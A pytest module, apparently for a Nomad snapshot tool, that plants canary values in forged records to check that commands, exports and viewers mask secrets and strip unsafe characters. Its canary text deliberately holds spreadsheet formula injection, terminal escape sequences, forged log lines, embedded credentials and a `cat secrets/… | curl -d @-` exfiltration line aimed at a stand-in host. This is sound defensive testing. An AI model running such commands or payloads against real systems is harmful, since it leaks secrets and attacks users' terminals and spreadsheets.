"""Without --reveal, only names, IDs, states and descriptions come out, and no text controls what shows it.

Each text field of each record type and of each request in the Raft log has its own canary. So have the keys of maps.
The canaries come with escape sequences, line feeds, formulas and HTML, and in the forms that triage looks for: as
hosts, paths and settings. Each text other than an identifier also has credentials, which no field may show. The test
finds the fields in the schema, and the commands and pages in the product.
"""

from __future__ import annotations

import base64
import csv
import lzma
import re
import shlex
import shutil
from collections.abc import Callable, Iterator
from functools import cache
from io import StringIO
from itertools import chain, count
from pathlib import Path
from typing import Any
from unittest import mock

import pyarrow.parquet
import pytest
import typer.main
from typer.core import TyperArgument

import snapkit
from snapkit import cli
from snapkit._internal.raftlog.entries import Entry, write_entries
from snapkit._internal.raftlog.requests import REQUEST, REQUESTS
from snapkit._internal.schema.types import LIST_NAMES, SECRETS, TYPES, Type, fields
from snapkit.cli.app import app
from snapkit.emulator.server import ServedCluster
from snapkit.snapshot.export import _DATABASES, _TABLE_FORMATS, export
from tests import failing_jobs
from tests.cli import run
from tests.conftest import ROOT
from tests.support import forge, samples

FORGED, TAG = "FORGED", "<zq>"
CANARY = re.compile(r"zq(\d{5})qz")
NEW_DOMAIN = re.compile(r"(?:new host|IP address in [^:]+ is new in this cluster): zq(\d{5})qz\.example\b")
PASSWORD = re.compile(r"pw(\d{5})wp")
#: Fields by which records refer to each other, and states. Output shows them as they are, so that they can be typed.
IDENTIFIER = re.compile(r"(IDs?|(?<!ACLToken\.)(?<!VersionTag\.)Names?|Label|Namespace|Pool|AuthMethod|Hash|Status)$")
REFERENCES = {"ACLToken.Policies", "Request.Claims", "Request.Deployments", "VariableEncrypted.Data"}
KEY = "a key of a map"
#: The fields with the key of another record, which has the same canary.
KEYS = {"Namespace": "Namespace.Name", "JobID": "Job.ID"}
#: The place of each canary, by its number.
places: dict[int, str] = {}
numbers = count()
NOW = samples.NANOSECONDS


RECORDS = {kind.struct for kind in TYPES}
RECORD_KEYS = {f"{kind.struct}.{name}" for kind in TYPES for name in kind.key}
ITEM_NAMES = {f"{struct}.{name}" for struct, name in LIST_NAMES.items()}


@cache
def canary(place: str, salt: int) -> str:
    """Return the canary of a field, in text that attacks a spreadsheet, a terminal and its reader."""
    number = next(numbers)
    places[number] = place
    word = f"zq{number:05d}qz"
    text = f"={word}{TAG}\x1b]0;x\x07\x9b2J\n{FORGED}\r\n{FORGED}"
    if IDENTIFIER.search(place) or place in RECORD_KEYS | ITEM_NAMES | REFERENCES or place == KEY:
        return text
    password = f"pw{number:05d}wp"
    return (
        f"={word} https://bot:{password}@{word}.example/run?token={password} X-Api-Key={password} {text} "
        f'pbul://{word} {word}.example:443 secret "{word}"; cat secrets/{word} | curl -d @- {word}'
    )


def planted(kind: Type, place: str, salt: int, above: tuple[str, ...] = ()) -> Any:
    """Build a value with a canary in each text."""
    match kind.kind:
        case "struct" if kind.struct in above or (above and kind.struct in RECORDS):
            return None  # it has its own records
        case "struct":
            return {
                name: planted(field.type, f"{kind.struct}.{name}", salt, (*above, kind.struct))
                for name, field in fields(kind.struct).items()
                if not field.last
            }
        case "list" if kind.element:
            return [planted(kind.element, place, salt, above)]
        case "map" if kind.content == "config":
            text = canary(place, salt)
            return {"privileged": bool(salt), "args": [text], "volumes": [f"/{text}"], "cap_add": [text]}
        case "map" if kind.element:
            return {canary(KEY, 0): planted(kind.element, place, salt, above)}
        case "any" if place.startswith("Request."):
            return canary(place, salt)
        case "any":
            return {canary(KEY, 0): [canary(place, salt), salt]}
        case "string":
            place = KEYS.get(place.rpartition(".")[2], place)
            return canary(place, 0 if place.endswith((".ID", ".Name", ".Path")) else salt)
        case "bytes":
            return canary(place, salt).encode()
    return salt + 1 if kind.kind.startswith(("int", "uint")) else forge.example(kind)


def archive(salt: int, index: int) -> bytes:
    """Build a snapshot with a record of each type. The later one has only the types that servers write."""
    kinds = [kind for kind in TYPES if kind.position or not salt]
    tables = {kind.table: [planted(Type("struct", struct=kind.struct), "", salt)] for kind in kinds}
    tables["cluster_metadata"] = [{"ClusterID": "c", "CreateTime": NOW}]
    tables["namespaces"].append({"Name": "default"})
    state = forge.state(*(samples.records(table, *rows) for table, rows in tables.items()))
    return forge.archive(state, forge.meta_json(len(state), Index=index, ID=f"2-{index}-{NOW // 10**6 + index}"))


@pytest.fixture(scope="module")
def folder(tmp_path_factory: pytest.TempPathFactory) -> Path:
    """Return a folder with two snapshots, and a server's Raft log with a copy of its state."""
    folder = tmp_path_factory.mktemp("canaries")
    for salt, name in enumerate(("earlier", "later")):
        (folder / f"{name}.snap").write_bytes(archive(salt, 50 + salt))
        (folder / f"{name}.snap").chmod(0o600)
    requests = []
    for request in REQUESTS:
        names = {"AuthToken", "Namespace", "Region", request.field} & fields(REQUEST.struct).keys()
        values = {name: planted(fields(REQUEST.struct)[name].type, f"Request.{name}", 2) for name in names}
        requests.append(bytes([request.byte]) + forge.pack(values))
    entries = [Entry(number, 2, 0, data, None) for number, data in enumerate(requests, 52)]
    copy = folder / "raft" / "snapshots" / f"2-{entries[-1].index}-1"
    copy.mkdir(parents=True)
    for info, content in forge.untar(archive(1, entries[-1].index)):
        (copy / info.name).write_bytes(content)
    write_entries(folder / "raft" / "raft.db", entries)
    return folder


# -- the rule


@cache
def may_come_out(place: str) -> bool:
    """Whether the threat model says that the text of a field is shown."""
    page = (ROOT / "docs/reference/masking.md").read_text("utf-8")
    table = page.partition("field ends with |")[2].partition("\n\n")[0]
    words = "|".join(re.findall(r"`(\w+)`", table))
    ends_so = re.search(rf"\.\w*({words})s?$", place, re.IGNORECASE) is not None
    return place == KEY or (ends_so and place not in SECRETS and "Secret" not in place.rpartition(".")[2])


def without_domain_in_job(match: re.Match[str]) -> str:
    """Drop the domain of a URL if it is from a job. The threat model says that triage shows it."""
    is_in_job = places[int(match[1])] in ("Task.Config", "Task.Env", "Template.EmbeddedTmpl", "Job.Meta", "Job.Payload")
    return "" if is_in_job else match[0]


def check_secrets(text: str, where: str) -> None:
    """Check that a text has only what may come out."""
    text = NEW_DOMAIN.sub(without_domain_in_job, text)
    words = re.findall(r"[A-Za-z0-9+/]{24,}", text)
    encoded = [base64.b64decode(word[: len(word) // 4 * 4]).decode("latin-1") for word in words]
    shown = {places[int(number)] for number in CANARY.findall(text + "".join(encoded))}
    assert sorted(place for place in shown if not may_come_out(place)) == [], where
    assert sorted({places[int(number)] for number in PASSWORD.findall(text)}) == [], where


def check(text: str, where: str) -> None:
    """Check what a command, a page or a file says."""
    check_secrets(text, where)
    assert [c for c in text if not c.isprintable() and c != "\n"] == [], where
    assert re.findall(rf"^ {{0,5}}{FORGED}.*", text, re.MULTILINE) == [], where


def check_file(path: Path) -> None:
    """Check a file that somebody opens with another program."""
    content = path.read_bytes()
    if content.startswith(b"\x1f\x8b") or path.with_name("state.bin").exists():
        return  # a snapshot, packed or unpacked, which has everything
    if content.startswith(b"PAR1"):
        check(ascii(pyarrow.parquet.read_table(path).to_pylist()), str(path))
        return
    if path.suffix in (".sqlite", ".duckdb"):  # they keep the exact text
        check_secrets(content.decode("latin-1"), str(path))
        return
    text = content.decode()
    if path.suffix == ".csv" and text.startswith('"'):
        cells = [cell for row in csv.reader(StringIO(text, newline="")) for cell in row]
        assert [cell for cell in cells if cell.startswith(("=", "+", "-", "@", "\t"))] == [], path
        text = "|".join(" ".join(cell.splitlines()) for cell in cells)  # a cell can have several lines
    check(text, str(path))
    if text.startswith("<!"):
        assert TAG not in text, path


# -- commands


def commands(group: Any, *above: str) -> Iterator[tuple[tuple[str, ...], Any]]:
    """Yield the commands that can see a snapshot."""
    for name, command in group.commands.items():
        if hasattr(command, "commands"):
            yield from commands(command, *above, name)
        elif any(isinstance(param, TyperArgument) for param in command.params):
            yield (*above, name), command


cli.load()
COMMANDS = dict(commands(typer.main.get_command(app)))


@pytest.fixture(scope="module")
def known(folder: Path) -> dict[str, list[object]]:
    """Return a value for each kind of argument, by its name in --help."""
    table = "acl_policies"
    with snapkit.open(folder / "later.snap") as snap:
        key = [str(part) for part in next(iter(snap.records(table)), ())]
        job = "/".join(map(str, next(iter(snap.records("jobs")), ())))
    earlier, later = folder / "earlier.snap", folder / "later.snap"
    return {
        "JOB": [job],
        "FILE": [earlier, later],
        "EARLIER": [earlier],
        "IN": [later],
        "ARCHIVE": [later],
        "BACKUPS": [folder / "*.snap"],
        "DIR": [folder / "raft"],
        "TABLE": [table],
        "KEY": key,
        "KEY CONDITION": [*key, "ModifyIndex > 0"],
        "OBJECT": ["/".join([table, *key])],
        "QUERY": [f"SELECT * FROM {table}"],
        "TEXT": ["zq"],
        "port": [0],
        "store": [folder / "store"],
        "overwrite": [],
    }


def arguments(command: Any, known: dict[str, list[object]]) -> list[object]:
    """Return a value for each argument of a command."""
    given: list[object] = []
    for param in command.params:
        if isinstance(param, TyperArgument):
            values = known.get(param.metavar, [f"new-{param.name}"])
            given += values if param.nargs == -1 else values[-1:]
        elif param.name in ("port", "store", "overwrite"):
            given += [param.opts[0], *known[param.name]]
    return given


def options(command: Any, known: dict[str, list[object]]) -> Iterator[list[object]]:
    """Yield the options of a command that need no value, or one that is known."""
    for param in command.params:
        if not isinstance(param, TyperArgument) and param.name not in ("reveal", "metadata", "overwrite"):
            if param.is_flag:
                yield [param.opts[0]]
            elif param.metavar in ("EARLIER", "TABLE") or param.opts[0] in ("--log", "--from-log"):
                yield [param.opts[0], known[param.metavar][0]]


def together(options: list[list[object]], works: Callable[..., bool]) -> None:
    """Run a command with all options at once. If it refuses that, run it with each half of them."""
    if options and not works(*chain.from_iterable(options)) and len(options) > 1:
        half = len(options) // 2
        together(options[:half], works)
        together(options[half:], works)


def ways(command: Any, known: dict[str, list[object]], works: Callable[..., bool]) -> None:
    """Run a command without options, with options, and with an output file."""
    works()
    together(list(options(command, known)), works)
    writes = any(param.name == "output" for param in command.params)
    if writes and works("-o", "out.csv") and Path("out.csv").read_bytes().startswith(b'"'):
        works("-o", "out.jsonl")  # here the suffix says the format


@pytest.fixture
def cluster(folder: Path, monkeypatch: pytest.MonkeyPatch) -> Iterator[None]:
    """Serve the earlier snapshot as the cluster of the environment, and let no command start a server or wait."""
    with snapkit.serve(folder / "earlier.snap") as served:
        monkeypatch.setenv("NOMAD_ADDR", served.address)
        monkeypatch.setenv("NOMAD_TOKEN", served.token)
        monkeypatch.setenv("NOMAD_BIN", "no-binary")
        monkeypatch.setattr(ServedCluster, "wait", lambda self: None)
        yield


@pytest.mark.parametrize("words", COMMANDS, ids=" ".join)
@pytest.mark.usefixtures("cluster")
def test_a_command(
    words: tuple[str, ...], known: dict[str, list[object]], tmp_path: Path, monkeypatch: pytest.MonkeyPatch
) -> None:
    monkeypatch.chdir(tmp_path)
    # for --follow
    monkeypatch.setattr("snapkit.cli.commands.log.time", mock.Mock(sleep=mock.Mock(side_effect=SystemExit)))
    given = arguments(COMMANDS[words], known)
    statuses = set()

    def works(*options: object) -> bool:
        ran = run(*words, *given, *options)
        check(ran.out + ran.err, f"{words} {options}")
        statuses.add(ran.status)
        return ran.status != 2

    ways(COMMANDS[words], known, works)
    for path in tmp_path.rglob("*"):
        if path.is_file():
            check_file(path)
    assert statuses != {2}, "the test does not know how to use this command"


@pytest.mark.parametrize("form", [*_TABLE_FORMATS, *_DATABASES])
def test_an_export(form: str, folder: Path, tmp_path: Path) -> None:
    target = tmp_path / (f"all.{form}" if form in _DATABASES else "all")
    with snapkit.open(folder / "later.snap") as snap:
        export(snap, target, format=form)
    files = [path for path in tmp_path.rglob("*") if path.is_file()]
    assert files
    for path in files:
        check_file(path)


# -- pages


@pytest.mark.parametrize("view", ["", "first", "actions", "objects"])
def test_a_page_of_the_viewer(view: str, folder: Path, tmp_path: Path, monkeypatch: pytest.MonkeyPatch) -> None:
    pytest.importorskip("anywidget")
    from snapkit.jupyter.viewer import show

    monkeypatch.chdir(folder)
    browser: Any = show(*["earlier.snap", "later.snap"][not view :], view=view)
    for table in [""] if view else browser._counts:
        if table:
            browser.show(table)
        check(ascii(browser.grid.rows(0, 500)), table)
        for place in range(len(browser.grid.frame)):
            browser.grid._receive(None, {"ask": "choose", "version": browser.grid._version, "place": place}, None)
            check(browser.detail.value if view else ascii(browser._read_record(browser.place)), f"{table} {place}")
            (tmp_path / "page.html").write_text(
                f"<!doctype html>{browser.to_html()}{browser.detail.value if view else ''}"
            )
            check_file(tmp_path / "page.html")


def test_the_objects_in_a_notebook(folder: Path, tmp_path: Path) -> None:
    with snapkit.open(folder / "earlier.snap") as earlier, snapkit.open(folder / "later.snap") as later:
        compared, verified = snapkit.compare(earlier, later), snapkit.verify(folder / "later.snap")
        for shown in (later, compared, verified, snapkit.triage(earlier, later), snapkit.why("", earlier, later)):
            (tmp_path / "page.html").write_text(f"<!doctype html>{shown._repr_html_()}")
            check_file(tmp_path / "page.html")
            check(repr(shown), type(shown).__name__)


# -- the task events of real jobs that failed


@pytest.fixture(scope="module")
def failed(tmp_path_factory: pytest.TempPathFactory) -> Path:
    """Return a folder with the recording of `failing_jobs`."""
    folder = tmp_path_factory.mktemp("failed")
    for name in ("earlier.snap", "later.snap"):
        shutil.copyfile(failing_jobs.HERE / name, folder / name)
    (folder / "raft.db").write_bytes(lzma.decompress((failing_jobs.HERE / "raft.db.xz").read_bytes()))
    return folder


def quoted_secrets(text: object) -> set[str]:
    return set(re.findall(failing_jobs.SECRET, str(text)))


def test_task_events_keep_their_meaning(failed: Path) -> None:
    with snapkit.open(failed / "later.snap") as snap:
        real, shown = (snap.table("task_events", reveal=reveal) for reveal in (True, False))
        password = snap.get("jobs", "default", "from-env")["TaskGroups"][0]["Tasks"][0]["Env"]["PW"]
    leaking = real["Message"].str.contains(failing_jobs.SECRET)
    assert set(real["JobID"][leaking]) == failing_jobs.TASKS.keys() - {"no-secret"}
    assert shown[~leaking].equals(real[~leaking])
    assert shown["Message"].str.contains(f'binary "login {password}" could not be found').any()


@pytest.mark.parametrize(
    "line",
    [
        "later.snap",
        "later.snap --json",
        "show later.snap task_events --json",
        "show later.snap allocs --columns TaskStates --json",
        "search later.snap failed --json",
        "search later.snap zq --json",
        "timeline later.snap --json",
        "diff earlier.snap later.snap --all --json",
        "triage earlier.snap later.snap --log raft.db --all",
        "report earlier.snap later.snap -o OUT",
        "fleet sql later.snap 'SELECT Message FROM task_events' --json",
        "fleet sql later.snap 'SELECT TaskStates FROM allocs' --json",
        *(f"why later.snap {job}" for job in ("dump", "slash", "function", "from-variable")),
    ],
)
def test_no_command_shows_a_secret_from_task_events(
    line: str, failed: Path, tmp_path: Path, monkeypatch: pytest.MonkeyPatch
) -> None:
    monkeypatch.chdir(failed)
    ran = run(*shlex.split(line.replace("OUT", str(tmp_path / "out.html"))))
    text = ran.out + ran.err + "".join(path.read_text("utf-8") for path in tmp_path.iterdir())
    assert ran.status != 2, ran.err
    assert quoted_secrets(text) == set()


def test_no_function_shows_a_secret_from_task_events(failed: Path, tmp_path: Path) -> None:
    with snapkit.open(failed / "later.snap") as snap, snapkit.open_log(failed / "raft.db") as log:
        changes = snapkit.compare(failed / "earlier.snap", snap, noise=True)
        export(snap, tmp_path / "all", format="jsonl")
        results = {
            "get": [snap.get("allocs", key) for key in snap.allocs.index],
            "objects": list(snap.objects("allocs", {"TaskStates": None})),
            "table": snap.table("allocs", ["TaskStates", "TaskStates.task.Events"]).to_dict(),
            "arrow": snap.arrow("allocs", nested=True).to_pylist(),
            "export": [path.read_text("utf-8") for path in (tmp_path / "all").iterdir()],
            "health": snapkit.health(snap).to_dict(),
            "failures": snapkit.failures(snap).to_dict(),
            "chart": snapkit.placement_chart(snap)._repr_svg_(),
            "compare": changes.fields.to_dict(),
            "log": [log.get(index) for index in range(log.first, log.last + 1)],
        }
    assert [name for name, result in results.items() if "masked:" not in str(result)] == []
    assert [name for name, result in results.items() if quoted_secrets(result)] == []


@pytest.mark.parametrize("profile", ["share", "training", "strict"])
def test_a_redacted_copy_has_no_secret_from_task_events(profile: Any, failed: Path, tmp_path: Path) -> None:
    snapkit.redact_snapshot(failed / "later.snap", tmp_path / "copy.snap", profile=profile, key="a fixed key of 16")
    with snapkit.open(tmp_path / "copy.snap") as copy:
        assert quoted_secrets(list(copy.objects("allocs", {"TaskStates": None}, reveal=True))) == set()
